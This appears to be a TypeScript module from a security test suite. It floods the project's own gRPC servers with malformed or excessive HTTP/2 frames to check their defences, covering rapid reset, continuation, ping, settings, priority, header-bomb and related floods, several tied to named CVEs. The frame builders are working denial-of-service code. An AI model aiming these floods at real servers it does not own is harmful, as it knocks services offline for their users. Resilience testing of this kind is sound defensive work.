/** Attacks with very many frames on one connection. Each frame costs the server some work. */
import { setTimeout as pause } from 'node:timers/promises';
import { METHODS } from '../../../core/api/methods.js';
import {
  data,
  field,
  FLAG,
  frame,
  headerBlock,
  headers,
  ping,
  reset,
  settings,
  TYPE,
} from '../wire/frames.js';
import { RawConnection } from '../wire/raw-connection.js';
import { finding, GRPC_FACES, streamPath, type Attack, type Listener } from './attack.js';

/** The pause between two bursts. The attack tests the server's defence, not the machine's processors. */
const BURST_EVERY_MS = 5;
const BURST = 20;
/** After the keepalive time of 15 s, a session that Node has given up is closed. */
const CUT_MS_MAX = 18_000;
const FRAMES_MAX = 20_000;
const RST_ENHANCE_YOUR_CALM = 11;
const HEADER_BYTES = 12_000;
const HEADERS = 6;

interface Flood {
  readonly name: string;
  /** Sent before the flood, to open a stream that the frames can refer to. */
  readonly opensStream: boolean;
  readonly frameOf: (number: number, path: string) => Buffer;
  /** Null: the text is not checked, because grpc-js sends none. */
  readonly told: string | null;
}

const NO_HEADERS_YET = 0;
/** HPACK: a field that enters the table, and the byte that repeats it. */
const STORED_FIELD = field('x', 'y'.repeat(4_000)).fill(0x40, 0, 1);
const NEWEST_FIELD = 0xbe;

const FLOODS: readonly Flood[] = [
  {
    name: 'continuation-flood',
    opensStream: false,
    frameOf: (number, path) =>
      number === NO_HEADERS_YET
        ? frame(TYPE.headers, FLAG.none, 1, headerBlock(path))
        : frame(TYPE.continuation, FLAG.none, 1, field(`x-${number}`, 'y'.repeat(1_000))),
    told: null,
  },
  { name: 'ping-flood', opensStream: true, frameOf: ping, told: 'too_many_pings' },
  { name: 'settings-flood', opensStream: true, frameOf: settings, told: 'too_many_pings' },
  {
    name: 'empty-data-flood',
    opensStream: true,
    frameOf: () => data(1, Buffer.alloc(0)),
    told: null,
  },
  {
    // CVE-2019-9513
    name: 'priority-flood',
    opensStream: true,
    frameOf: (number) => frame(TYPE.priority, FLAG.none, 1 + 2 * number, Buffer.alloc(5)),
    told: null,
  },
  {
    // Each block of 1,000 bytes stands for 4 MB of headers (CVE-2016-6581).
    name: 'header-bomb',
    opensStream: false,
    frameOf: (number) =>
      frame(
        TYPE.headers,
        FLAG.endHeaders,
        1 + 2 * number,
        number === 0 ? STORED_FIELD : Buffer.alloc(1_000, NEWEST_FIELD),
      ),
    told: null,
  },
  {
    name: 'huffman-end-mark',
    opensStream: false,
    frameOf: () => frame(TYPE.headers, FLAG.endHeaders, 1, Buffer.from('0484ffffffff', 'hex')),
    told: null,
  },
];

const floods = FLOODS.map((flood): Attack => ({
  name: flood.name,
  against: GRPC_FACES,
  play: async (target, face) => {
    const one = new RawConnection(target).greet();
    const sent = await pour(one, flood, face);
    const closed = pause(CUT_MS_MAX, false, { ref: false });
    const isClosed = await Promise.race([one.closed.then(() => true), closed]);
    one.reset();
    const { goAway, error } = one;
    const told = goAway === null ? (error ?? '') : `GOAWAY ${goAway.code} ${goAway.text}`.trim();
    // Node's HTTP/2 drops these frames and does not report them, so only the harm to others counts (docs/network.md).
    const isUnseen = face === 'peer' && flood.name === 'priority-flood';
    return finding(`${sent} frames sent until it was closed`, told, {
      'the connection stays': !isClosed,
      'the server read the whole flood': sent >= FRAMES_MAX && !isUnseen,
      'it got no reason':
        flood.told !== null && !(goAway?.text.startsWith(flood.told) ?? error !== null),
    });
  },
}));

/** Sends frames until the server closes the connection. */
async function pour(one: RawConnection, flood: Flood, face: Listener): Promise<number> {
  const path = streamPath(face);
  if (flood.opensStream) one.send(headers(1, path));
  let sent = 0;
  while (sent < FRAMES_MAX && !one.isClosed && one.goAway === null) {
    const burst: Buffer[] = [];
    for (let number = sent; number < sent + BURST; number += 1)
      burst.push(flood.frameOf(number, path));
    sent += BURST;
    one.send(...burst);
    await one.drained();
    await pause(BURST_EVERY_MS);
  }
  return sent;
}

/** The server reads 5,000 of them at once, and then 2,000 a second. */
const RESETS = 11_000;
const RESETS_MS_MIN = 2_500;

/** Calls that end as soon as they are made. The server must read them slowly, and serve others in between. */
function resetFlood(name: string, endOf: (stream: number) => Buffer): Attack {
  return {
    name,
    against: GRPC_FACES,
    p99MsFloor: 600,
    async play(target, face) {
      const path = face === 'proxy' ? METHODS.Watch.path : streamPath(face);
      const ids = Array.from({ length: RESETS }, (_, at) => 1 + 2 * at);
      const calls = Buffer.concat(ids.flatMap((id) => [headers(id, path), endOf(id)]));
      const one = new RawConnection(target).greet();
      const began = performance.now();
      // The server closes the connection when it has read this malformed frame.
      one.send(calls, data(0, Buffer.alloc(1)));
      await one.closed;
      const ms = Math.round(performance.now() - began);
      if (face === 'peer' && name === 'provoked-resets') {
        // grpc-js serves this port. It must end the connection at the first such frame, and not reset stream after stream.
        const resets = one.frames.filter(({ type }) => type === TYPE.rstStream).length;
        return finding(`closed after ${ms} ms`, one.goAway?.text, {
          [`the server has reset ${resets} streams`]: resets > 1,
        });
      }
      return finding(`${RESETS} calls were read in ${ms} ms`, one.goAway?.text, {
        'the calls were read at full speed': ms < RESETS_MS_MIN,
      });
    },
  };
}

const resetFloods = [
  // CVE-2023-44487
  resetFlood('rapid-reset', (id) => reset(id)),
  // A window that grows by 0 makes the server reset the stream (CVE-2025-8671).
  resetFlood('provoked-resets', (id) => frame(TYPE.windowUpdate, FLAG.none, id, Buffer.alloc(4))),
];

const longHeaders: Attack = {
  name: 'long-headers',
  against: GRPC_FACES,
  async play(target, face) {
    const one = new RawConnection(target).greet();
    // Sent after the client has acknowledged the server's limit.
    while (one.bytesRead === 0 && !one.isClosed) await pause(BURST_EVERY_MS);
    await pause(50);
    const fields = Array.from({ length: HEADERS }, (_, at) =>
      field(`x-${at}`, 'y'.repeat(HEADER_BYTES)),
    );
    one.send(frame(TYPE.headers, FLAG.none, 1, headerBlock(streamPath(face))));
    fields.forEach((bytes, at) => {
      const flags = at === HEADERS - 1 ? FLAG.endHeaders : FLAG.none;
      one.send(frame(TYPE.continuation, flags, 1, bytes));
    });
    await pause(500);
    const code = one.frames.find(({ type }) => type === TYPE.rstStream)?.payload.readUInt32BE(0);
    one.reset();
    return finding(`${HEADERS * HEADER_BYTES} bytes of headers`, `RST_STREAM ${code ?? 'none'}`, {
      'the headers were accepted': code !== RST_ENHANCE_YOUR_CALM,
    });
  },
};

export const FRAME_FLOODS: readonly Attack[] = [...resetFloods, ...floods, longHeaders];
